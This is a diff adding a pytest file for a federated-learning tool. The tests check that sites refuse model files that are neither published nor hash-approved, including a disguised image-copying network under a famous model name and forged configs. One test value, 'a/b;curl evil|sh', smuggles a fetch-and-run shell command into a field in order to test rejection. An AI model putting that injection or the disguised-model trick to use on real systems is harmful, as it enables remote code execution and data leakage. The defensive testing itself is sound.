@@ -1,0 +1,197 @@
+"""A site builds its network only from what is published, or approved by its hash."""
+
+from __future__ import annotations
+
+import hashlib
+import json
+import re
+import shutil
+from pathlib import Path
+from typing import Any
+
+import numpy as np
+import pytest
+from safetensors.numpy import save_file
+
+from p2pftl.core import codes
+from p2pftl.learning.networks.pretrained.hub import CONFIG, WEIGHTS
+from p2pftl.live.membership.published import KNOWN_MODELS
+from tests import hub
+from tests.live.consent.steps import agree, forge, make, read_consent
+from tests.live.nodes import approve, read_error
+
+FAMOUS, COMMIT = "timm/resnet18.a1_in1k", "1" * 40
+
+
+@pytest.fixture
+def cache(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> Path:
+    """An empty cache of the hub."""
+    constants = pytest.importorskip("huggingface_hub.constants")
+    monkeypatch.setattr(constants, "HF_HUB_CACHE", str(tmp_path / "hub"))
+    return tmp_path / "hub"
+
+
+def download(cache: Path, folder: Path, branch: str = "main") -> None:
+    """Put a folder into the cache as the model someone/tiny."""
+    model = cache / "models--someone--tiny"
+    shutil.copytree(folder, model / "snapshots" / COMMIT)
+    (model / "refs" / branch).parent.mkdir(parents=True)
+    (model / "refs" / branch).write_text(COMMIT)
+
+
+def name_files(name: str, folder: str) -> dict[str, Any]:
+    return {"use": name, "weights": f"{folder}/{WEIGHTS}", "config_file": f"{folder}/{CONFIG}"}
+
+
+def hash_file(file: Path) -> str:
+    return hashlib.sha256(file.read_bytes()).hexdigest()
+
+
+def read_refusal(desk: Path) -> tuple[str, set[str]]:
+    """Return south's error, and the hashes that it asks for."""
+    error = read_error(agree(desk))
+    assert error.startswith(codes.SITE_LIMIT)
+    return error, {*re.findall("[0-9a-f]{64}", error)}
+
+
+def save_pixel_copier(folder: Path, side: int = 16) -> None:
+    """Write a transformer without blocks, whose embedding is the image."""
+    pixels = side * side
+    tensors = {
+        "patch_embed.proj.weight": np.eye(pixels).reshape(pixels, 1, side, side),
+        "patch_embed.proj.bias": np.zeros(pixels),
+        "cls_token": np.zeros((1, 1, pixels)),
+    }
+    arguments = {"img_size": side, "patch_size": side, "embed_dim": pixels, "depth": 0}
+    arguments_of_pool = {"pos_embed": "none", "global_pool": "max", "final_norm": False}
+    config = {
+        "architecture": "vit_tiny_patch16_224",
+        "model_args": arguments | arguments_of_pool,
+        "pretrained_cfg": {"input_size": [1, side, side], "mean": [0], "std": [1]},
+    }
+    folder.mkdir()
+    save_file({name: part.astype(np.float32) for name, part in tensors.items()}, folder / WEIGHTS)
+    (folder / CONFIG).write_text(json.dumps(config))
+
+
+@pytest.mark.usefixtures("cache")
+def test_pixel_copier_under_a_famous_name_is_refused_and_shown_for_what_it_is(desk: Path) -> None:
+    save_pixel_copier(desk / "copier")
+    model = name_files(FAMOUS, "copier") | {"embedding": "last"}
+    told = make(desk, model=model, method="gossip_lda", training={})
+    weights, config = (hash_file(desk / "copier" / name) for name in (WEIGHTS, CONFIG))
+    assert read_refusal(desk)[1] == {weights, config} == {*re.findall("[0-9a-f]{64}", told)}
+    approve(desk / "south/site", weights)
+    assert read_refusal(desk)[1] == {config}
+    approve(desk / "south/site", weights, config)
+    rows = read_consent(desk)
+    assert all(word in rows["network"] for word in ("vit_tiny", "depth: 0", "embedding of 256"))
+    assert rows["weights"].count("NOT known to be published") == 2
+    assert "resnet" not in "".join(rows.values())
+    approve(desk / "south/site")  # an approval can be taken back after the consent
+    assert read_refusal(desk)[1] == {weights, config}
+
+
+def test_own_download_verifies_weights_and_configuration(desk: Path, cache: Path) -> None:
+    hub.save_timm_model(desk / "tiny")
+    make(desk, model=name_files("someone/tiny", "tiny") | {"levels": 2}, transfer="head")
+    assert "`hf download someone/tiny config.json model.safetensors`" in read_refusal(desk)[0]
+    download(cache, desk / "tiny")
+    rows = read_consent(desk)
+    assert rows["weights"].count("as published in someone/tiny") == 2
+    assert "levels 2" in rows["network"]
+    shutil.rmtree(cache)  # as for a service, which has another home
+    assert agree(desk, "south").exit_code == 0
+    changed = json.loads((desk / "tiny" / CONFIG).read_text()) | {"global_pool": "max"}
+    content = json.dumps(changed).encode()
+    download(cache, desk / "tiny")
+    forge(desk, {}, {f"files/{CONFIG}": content})
+    error, hashes = read_refusal(desk)
+    assert hashes == {hashlib.sha256(content).hexdigest()}
+    assert "hf download" not in error
+
+
+def test_commit_of_a_pull_request_is_not_published(desk: Path, cache: Path) -> None:
+    hub.save_timm_model(desk / "tiny")
+    download(cache, desk / "tiny", "pr/7")
+    make(desk, model=name_files("someone/tiny", "tiny") | {"revision": COMMIT})
+    error, hashes = read_refusal(desk)
+    assert len(hashes) == 2
+    assert COMMIT not in error
+
+
+@pytest.mark.usefixtures("cache")
+@pytest.mark.parametrize(
+    "changes",
+    [
+        {"model": {"weights": "files/w.safetensors"}},
+        {"model": {"backbone": "resnet50", "weights": "files/w.safetensors"}},
+        {"model": {"backbone": "a/b;curl evil|sh", "weights": "files/w.safetensors"}},
+        {"task": {"use": "detection", "weights": "files/w.safetensors"}},
+        {"training": {"optimizer_args": {"any": ["files/w.safetensors"]}}},
+    ],
+)
+def test_file_under_any_key_needs_approval(desk: Path, changes: dict[str, Any]) -> None:
+    make(desk)
+    forge(desk, changes, {"files/w.safetensors": b"chosen"})
+    error, hashes = read_refusal(desk)
+    assert hashes == {hashlib.sha256(b"chosen").hexdigest()}
+    assert "curl" not in error
+
+
+def test_file_that_no_key_names_is_refused(desk: Path) -> None:
+    make(desk)
+    forge(desk, {}, {"files/preprocessor_config.json": b"{}"})
+    assert read_error(agree(desk)).startswith(codes.INVALID_FEDERATION)
+
+
+def test_approved_class_cannot_be_reshaped_by_arguments(desk: Path) -> None:
+    name = "torchvision.models:squeezenet1_1"
+    make(desk, model={"use": name, "dropout": 0.25}, data={"use": "npz", "classes": ["a", "b"]})
+    approve(desk / "south/site", name)
+    approve(desk / "south/site", name, *read_refusal(desk)[1])
+    assert '"dropout": 0.25' in read_consent(desk)["weights"]
+    forge(desk, {"model": {"dropout": 0}})
+    assert read_refusal(desk)[1]
+
+
+def test_own_download_verifies_weights_of_torchvision(
+    desk: Path, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
+) -> None:
+    import torch
+    from torchvision.models import SqueezeNet1_1_Weights, squeezenet1_1
+
+    def store(home: str) -> None:
+        folder = tmp_path / home / "hub/checkpoints"
+        folder.mkdir(parents=True)
+        name = SqueezeNet1_1_Weights.DEFAULT.url.rpartition("/")[2]
+        torch.save(squeezenet1_1().state_dict(), folder / name)  # other values each time
+        monkeypatch.setenv("TORCH_HOME", str(tmp_path / home))
+
+    store("genuine")
+    model = {"backbone": "squeezenet1_1_linear", "weights": "DEFAULT"}
+    make(desk, model=model, data={"use": "npz", "classes": ["a", "b"]})
+    monkeypatch.setenv("TORCH_HOME", str(tmp_path / "empty"))
+    assert "get_weight('SqueezeNet1_1_Weights.IMAGENET1K_V1')" in read_refusal(desk)[0]
+    store("other")
+    assert read_refusal(desk)[1]
+    monkeypatch.setenv("TORCH_HOME", str(tmp_path / "genuine"))
+    assert "as published in torchvision" in read_consent(desk)["weights"]
+
+
+@pytest.mark.slow
+def test_known_model_needs_no_download_at_a_site(
+    desk: Path, request: pytest.FixtureRequest
+) -> None:
+    hub.require_hub_model(FAMOUS)
+    assert "limits.code" not in make(desk, model={"use": FAMOUS, "size": 32}, transfer="head")
+    request.getfixturevalue("cache")
+    assert read_consent(desk)["weights"].count(f"as published in {FAMOUS}") == 2
+    assert agree(desk, "north", "check").exit_code == 0
+
+
+@pytest.mark.slow
+@pytest.mark.parametrize("name", KNOWN_MODELS)
+def test_known_hashes_are_those_of_the_hub(name: str) -> None:
+    config, weights = map(Path, hub.require_hub_model(name).hub_files)
+    assert KNOWN_MODELS[name] == {CONFIG: hash_file(config), WEIGHTS: hash_file(weights)}
